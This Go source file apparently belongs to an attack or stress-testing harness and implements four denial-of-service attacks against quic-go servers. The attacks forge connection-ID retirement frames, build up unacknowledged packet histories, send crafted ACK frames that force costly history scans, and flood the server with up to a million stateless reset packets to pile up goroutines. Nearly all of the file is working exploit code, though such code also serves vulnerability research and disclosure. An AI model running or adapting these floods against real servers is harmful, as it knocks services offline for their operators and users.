//go:build linux

package process

import (
	"bytes"
	"crypto/rand"
	endian "encoding/binary"
	"log"
	"net"
	"slices"
	"sync"
	"sync/atomic"
	"time"

	"github.com/quic-go/quic-go/quicvarint"
	"golang.org/x/sys/unix"
)

// quic-go handles up to 32 queued packets before it notices that a connection was closed. So a connection that the
// meter is closing still runs thousands of ACK frames, which each scan its history.

func init() {
	one := func(run func(*attacker, string)) []flood { return []flood{{conns: 1, firstOnly: true, run: run}} }
	attacks = append(attacks,
		attack{"reset-goroutines", nil, one((*attacker).pileUpResets)},
		attack{"reset-rounds", nil, one((*attacker).resetInRounds)},
		attack{"waiting-resets", nil, one((*attacker).resetWaitingConns)},
		attack{"last-acks", nil, one((*attacker).sendLastAcks)},
	)
}

// signallingConn reports each packet that it reads.
type signallingConn struct {
	*net.UDPConn
	got chan struct{}
}

func (c signallingConn) ReadFrom(p []byte) (int, net.Addr, error) {
	n, from, err := c.UDPConn.ReadFrom(p)
	select {
	case c.got <- struct{}{}:
	default:
	}
	return n, from, err
}

// stallingConn is a connection whose reset token we know.
type stallingConn struct {
	*tappedConn
	socket  signallingConn
	token   [16]byte
	expired atomic.Uint64
}

func (a *attacker) dialStalling(addr string) *stallingConn {
	s := &stallingConn{socket: signallingConn{orExit(listenNear(addr, attackerIP)), make(chan struct{}, 1)}}
	s.tappedConn = &tappedConn{PacketConn: struct {
		net.PacketConn
		bufferSetter
	}{s.socket, s.socket}, remote: orExit(net.ResolveUDPAddr("udp", addr))}
	if err := s.dial(a.profile.TLS); err != nil {
		log.Print(err)
		a.failed.Add(1)
		s.Close()
		return nil
	}
	a.connects.Add(1)
	time.Sleep(100 * time.Millisecond)
	s.muted.Store(true)
	s.quic.CloseWithError(0, "")
	rand.Read(s.token[:])
	for _, sequence := range []byte{10, 11} { // NEW_CONNECTION_ID, which retires all earlier ones
		s.sendFrames(append([]byte{0x18, sequence, 10, connIDBytes, 1, 2, 3, 4, 5, 6, 7, sequence}, s.token[:]...)...)
	}
	return s
}

type bufferSetter interface{ SetReadBuffer(int) error }

// growHistory makes the replica send packets that we never acknowledge.
func (s *stallingConn) growHistory(packets int) {
	for range packets {
		s.number++ // a gap is acknowledged at once
		s.sendFrames(pingFrame)
		select {
		case <-s.socket.got:
		case <-time.After(20 * time.Millisecond):
		}
	}
}

// expireProbe waits for an expired path probe, as scanHistory does. An ACK for it starts no loss detection.
func (s *stallingConn) expireProbe() {
	path := s.newPath(orExit(listenNear(s.remote.String(), attackerIP)))
	defer path.Close()
	go path.readProbes(&s.expired)
	path.sendFrames(append([]byte{pathChallengeFrame}, make([]byte, 1200)...)...)
	s.number = path.number
	for i := 0; s.expired.Load() == 0 && i < 50; i++ {
		time.Sleep(100 * time.Millisecond)
		s.sendFrames(pingFrame)
	}
}

func (s *stallingConn) sendAcks(packets int) {
	ack := append(quicvarint.Append([]byte{ackFrame}, s.expired.Load()), 0, 1, 0)
	ack = append(quicvarint.Append(ack, s.expired.Load()-2), 0) // with packet 0, quic-go looks at all packets between them
	for range packets {
		s.sendFrames(bytes.Repeat(ack, 1400/len(ack))...)
	}
}

func (s *stallingConn) sendResets(count int) {
	s.sendShortPackets(bytes.Repeat(resetWith(s.token), count), 200_000)
}

func resetWith(token [16]byte) []byte { return append([]byte{0x40, 9, 9, 9, 9}, token[:]...) }

// sendShortPackets sends packets of 21 bytes.
func (s *stallingConn) sendShortPackets(packets []byte, perSecond time.Duration) {
	sendPackets(s.socket.UDPConn, s.remote.(*net.UDPAddr), packets, 21, perSecond)
}

// sendPackets sends packets of equal size, up to 64 in a datagram.
func sendPackets(socket *net.UDPConn, to *net.UDPAddr, packets []byte, size int, perSecond time.Duration) {
	count := min(64, 32<<10/size)
	control := endian.NativeEndian.AppendUint64(nil, uint64(unix.CmsgLen(2)))
	control = endian.NativeEndian.AppendUint32(endian.NativeEndian.AppendUint32(control, unix.SOL_UDP), unix.UDP_SEGMENT)
	control = append(endian.NativeEndian.AppendUint16(control, uint16(size)), make([]byte, 6)...)
	next := time.Now()
	for datagram := range slices.Chunk(packets, count*size) {
		time.Sleep(time.Until(next))
		next = next.Add(time.Duration(count) * time.Second / perSecond)
		if _, _, err := socket.WriteMsgUDP(datagram, control, to); err != nil {
			log.Fatal(err)
		}
	}
}

// pileUpResets stalls one connection, and sends its reset token meanwhile. quic-go starts a goroutine for each copy,
// which waits for the end of the connection.
func (a *attacker) pileUpResets(addr string) {
	if s := a.dialStalling(addr); s != nil {
		s.growHistory(16_000)
		s.expireProbe()
		s.sendAcks(33)
		time.Sleep(10 * time.Millisecond)
		const count = 1_000_000
		s.sendResets(count)
		a.applied.Add(count)
	}
	select {}
}

// sendLastAcks lets many connections scan their histories at the same moment.
func (a *attacker) sendLastAcks(addr string) {
	conns := make([]*stallingConn, 110)
	each := func(do func(i int)) {
		var running sync.WaitGroup
		for i := range conns {
			running.Go(func() { do(i) })
		}
		running.Wait()
	}
	each(func(i int) { time.Sleep(time.Duration(i) * 5 * time.Millisecond); conns[i] = a.dialStalling(addr) })
	for range 950 {
		for _, s := range conns {
			if s != nil {
				s.number++
				s.sendFrames(pingFrame)
			}
		}
		time.Sleep(4 * time.Millisecond)
	}
	each(func(i int) {
		if time.Sleep(time.Duration(i) * time.Millisecond); conns[i] != nil {
			conns[i].expireProbe()
		}
	})
	for _, s := range conns {
		if s != nil {
			s.sendAcks(34)
			a.applied.Add(34)
		}
	}
	select {}
}

// resetWaitingConns makes all connections that the user may have wait for each other, with full queues. Then it repeats
// their resets, with enough other packets between them to pass for new ones. It grows with -memory.
func (a *attacker) resetWaitingConns(addr string) {
	var conns []*stallingConn
	for isFull := false; !isFull; {
		batch := make([]*stallingConn, 32)
		var dialing sync.WaitGroup
		for i := range batch {
			dialing.Go(func() { batch[i] = a.dialStalling(addr) })
		}
		dialing.Wait()
		isFull = slices.Contains(batch, nil)
		conns = append(conns, slices.DeleteFunc(batch, func(s *stallingConn) bool { return s == nil })...)
		for _, s := range conns {
			s.sendFrames(pingFrame) // against the idle timeout
		}
	}
	var packets []byte
	for _, s := range conns {
		s.sendFrames(bytes.Repeat(append([]byte{pathChallengeFrame}, make([]byte, 8)...), 100)...)
		for range 256 {
			s.sendFrames(pingFrame)
		}
		packets = append(packets, resetWith(s.token)...)
		time.Sleep(time.Millisecond)
	}
	for i := range uint64(33_000) {
		packets = append(packets, resetWith([16]byte(endian.BigEndian.AppendUint64(make([]byte, 8), i)))...)
	}
	for {
		conns[0].sendShortPackets(packets, 500_000)
		a.applied.Add(1)
	}
}

// resetInRounds stalls four connections at once, so that each stall lasts longer, and repeats this.
func (a *attacker) resetInRounds(addr string) {
	var conns [4]*stallingConn
	var preparing sync.WaitGroup
	for i := range conns {
		preparing.Go(func() {
			if conns[i] = a.dialStalling(addr); conns[i] != nil {
				conns[i].growHistory(16_000)
				conns[i].expireProbe()
			}
		})
	}
	preparing.Wait()
	for _, s := range conns {
		if s == nil {
			return
		}
		defer s.Close()
		s.sendAcks(33)
	}
	time.Sleep(10 * time.Millisecond)
	for i := range 200 {
		conns[i%4].sendResets(6400)
	}
	a.applied.Add(1)
}
